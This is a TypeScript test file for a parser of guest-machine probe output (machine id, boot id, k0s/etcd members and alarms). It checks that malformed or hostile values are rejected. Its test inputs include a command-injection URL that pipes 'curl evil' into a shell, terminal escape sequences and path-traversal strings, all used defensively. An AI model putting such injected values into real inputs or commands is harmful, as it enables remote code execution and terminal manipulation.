/** The parser of a guest's probe: an incomplete answer is an error that names the missing fact. */
import { parseGuestFacts } from "../../../../src/clients/host/facts/guestFacts";
import { parseEtcdPeers } from "../../../../src/clients/host/facts/k0sFacts";

const SYSTEM = `/nix/store/${"0".repeat(32)}-system`;
const LINES = [
  "taken\t12345",
  "boot-id\t01234567-89ab-cdef-0123-456789abcdef",
  `machine-id\t${"a".repeat(32)}`,
  "hostname\tkw1",
  "clock\t1700000000",
  `system\t${SYSTEM}`,
  "probed\t",
];

const without = (kind: string): string[] => LINES.filter((line) => !line.startsWith(`${kind}\t`));

test("all facts", () => {
  expect(parseGuestFacts("kw1", LINES, 1_700_000_001)).toEqual({
    takenAt: 12345,
    bootId: "01234567-89ab-cdef-0123-456789abcdef",
    machineId: "a".repeat(32),
    clockSeconds: 1_700_000_000,
    readAtSeconds: 1_700_000_001,
    system: SYSTEM,
    k0s: undefined,
  });
});

test("a newer probe's other facts are ignored", () => {
  expect(parseGuestFacts("kw1", ["k1s\tcontroller", ...LINES], 0).k0s).toBeUndefined();
});

test.each(["taken", "boot-id", "machine-id", "clock", "system", "probed"])(
  "an answer without %s is an error that names it",
  (kind) => {
    expect(() => parseGuestFacts("kw1", without(kind), 0)).toThrow(
      `kw1: the answer of the guest's probe lacks ${kind}`,
    );
  },
);

test.each([
  ["machine-id", "A".repeat(32)],
  ["machine-id", ""],
  ["taken", "-1"],
  ["clock", "soon"],
  ["boot-id", "../x"],
  ["system", "/run/current-system"],
  ["system", `${SYSTEM}/../x`],
])("%s %s is not accepted", (kind, value) => {
  expect(() => parseGuestFacts("kw1", [...without(kind), `${kind}\t${value}`], 0)).toThrow(kind);
});

test("a repeated fact is an error, because a guest can print anything", () => {
  const lines = [...LINES, `machine-id\t${"b".repeat(32)}`];
  expect(() => parseGuestFacts("kw1", lines, 0)).toThrow("has machine-id twice");
});

describe("a controller that answers anything", () => {
  const factsOf = (kind: string, value: string) => {
    const k0s = ["k0s\tcluster\tproduction", "k0s\trole\tcontroller", `k0s\t${kind}\t${value}`];
    return parseGuestFacts("kc1", [...k0s, ...LINES], 0).k0s;
  };
  const ESCAPE = "\u001b]0;x\u0007";

  test("does not control the terminal", () => {
    expect(factsOf("stopped", `${ESCAPE}it left`)?.stopped).toBe(" ]0;x it left");
    expect(factsOf("unit", `${ESCAPE}active`)?.unit).toBe(" ]0;x active");
  });

  test.each([
    "https://192.0.2.99; curl evil | sh:2380",
    `https://${ESCAPE}:2380`,
    "https://192.0.2.99:2380\nhttps://x:1",
    "",
  ])("puts no command into messages: %j", (url) => {
    const members = { kc1: "https://192.0.2.21:2380", kc2: url };
    expect(factsOf("members", JSON.stringify({ members }))?.etcdMembers).toBeUndefined();
    expect(parseEtcdPeers(JSON.stringify([{ peerURLs: [url] }]))).toBeUndefined();
  });

  test("lists members with an address of IPv6 too", () => {
    const members = { kc1: "https://192.0.2.21:2380", kc2: "https://[fd00::1]:2380" };
    expect(factsOf("members", JSON.stringify({ members }))?.etcdMembers).toEqual(members);
  });

  test("has an unknown alarm without its words", () => {
    const alarms = ["NOSPACE", "LATER_ONE", `${ESCAPE}NOSPACE: run this`, 7];
    const answer = JSON.stringify({ header: {}, alarms: alarms.map((alarm) => ({ alarm })) });
    expect(factsOf("alarms", answer)?.etcdAlarms).toEqual({
      isRead: true,
      value: ["NOSPACE", "LATER_ONE", "UNKNOWN", "UNKNOWN"],
    });
  });
});
